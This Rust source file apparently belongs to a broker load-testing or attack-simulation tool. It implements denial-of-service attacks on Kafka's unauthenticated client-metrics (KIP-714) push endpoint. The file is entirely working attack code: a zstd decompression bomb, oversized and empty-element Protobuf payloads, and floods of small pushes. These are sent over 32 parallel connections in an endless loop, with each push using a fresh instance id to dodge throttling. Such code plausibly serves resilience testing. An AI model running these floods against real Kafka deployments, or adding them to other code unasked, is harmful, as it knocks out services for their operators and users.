// SPDX-License-Identifier: Apache-2.0
//! Pushes of client metrics (KIP-714), which need no permission. The attacker gets a new instance id for each push, so no
//! interval holds it back, and all its series are new.

use super::logged_in::connect_repeatedly;
use super::{COUNTERS, Counters, Start};
use crate::accounts::Account;
use crate::connection::Connection;
use bytes::Bytes;
use odradek_records::{Compression, compress};
use odradek_wire::messages::{GetTelemetrySubscriptionsRequest, PushTelemetryRequest};
use serde::{Deserialize, Serialize};
use std::net::Ipv4Addr;

/// Each has one request in flight.
const CONNECTIONS: usize = 32;
/// `telemetry.max.bytes`.
const MAX_PAYLOAD_BYTES: usize = 1 << 20;
/// One of the standard set.
const METRIC: &[u8] = b"org.apache.kafka.producer.request.latency.avg";

#[derive(Clone, Copy, Debug, Serialize, Deserialize)]
#[serde(rename_all = "camelCase")]
pub(crate) enum ClientMetricsAttack {
    /// A few kilobytes that decompress to a hundred times the limit.
    Decompression,
    /// As many elements as a payload can have.
    EmptyPoints,
    /// Thousands of valid series with long labels.
    LargePushes,
    /// Valid series in pushes so small that the threads for sockets handle them.
    SmallPushes,
}

impl ClientMetricsAttack {
    pub(crate) const ALL: [(&str, Self); 4] = [
        ("decompression", Self::Decompression),
        ("empty-points", Self::EmptyPoints),
        ("large-pushes", Self::LargePushes),
        ("small-pushes", Self::SmallPushes),
    ];

    fn payload(self) -> Vec<u8> {
        let points: Vec<u8> = match self {
            Self::Decompression => return vec![0; 100 * MAX_PAYLOAD_BYTES],
            Self::EmptyPoints => field(1, &[]).repeat(MAX_PAYLOAD_BYTES / 2 - 100),
            Self::LargePushes => (0..4_000).flat_map(|number| point(&format!("{number:0200}"))).collect(),
            Self::SmallPushes => (0..1_000).flat_map(|number| point(&format!("{number:03}"))).collect(),
        };
        // Resource, scope, metric and gauge of OpenTelemetry's `MetricsData`.
        field(1, &field(2, &field(2, &[field(1, METRIC), field(5, &points)].concat())))
    }
}

/// A Protobuf field with a string or a message.
fn field(number: u8, content: &[u8]) -> Vec<u8> {
    let (mut bytes, mut length) = (vec![(number << 3) | 2], content.len());
    while length >= 0x80 {
        bytes.push((length as u8) | 0x80);
        length >>= 7;
    }
    bytes.push(length as u8);
    bytes.extend_from_slice(content);
    bytes
}

/// A data point with the value 0 and one label.
fn point(topic: &str) -> Vec<u8> {
    let label = [field(1, b"topic"), field(2, &field(1, topic.as_bytes()))].concat();
    field(1, &[field(7, &label), vec![0x21], vec![0; 8]].concat())
}

pub(super) fn push_repeatedly(sources: Vec<Ipv4Addr>, attack: ClientMetricsAttack) -> Start {
    let metrics = Bytes::from(compress(Compression::Zstd, &attack.payload()));
    connect_repeatedly(sources, Account::Outsider, CONNECTIONS, move |_, stream| {
        let mut connection = Connection::plain(stream);
        loop {
            let subscribed = connection.call(&GetTelemetrySubscriptionsRequest::default(), 0)?;
            let push = PushTelemetryRequest {
                client_instance_id: subscribed.client_instance_id,
                subscription_id: subscribed.subscription_id,
                terminating: false,
                compression_type: Compression::Zstd.id().cast_signed(),
                metrics: metrics.clone(),
            };
            connection.call(&push, 0)?;
            Counters::add(&COUNTERS.requests, 2);
            Counters::add(&COUNTERS.responses, 2);
        }
    })
}
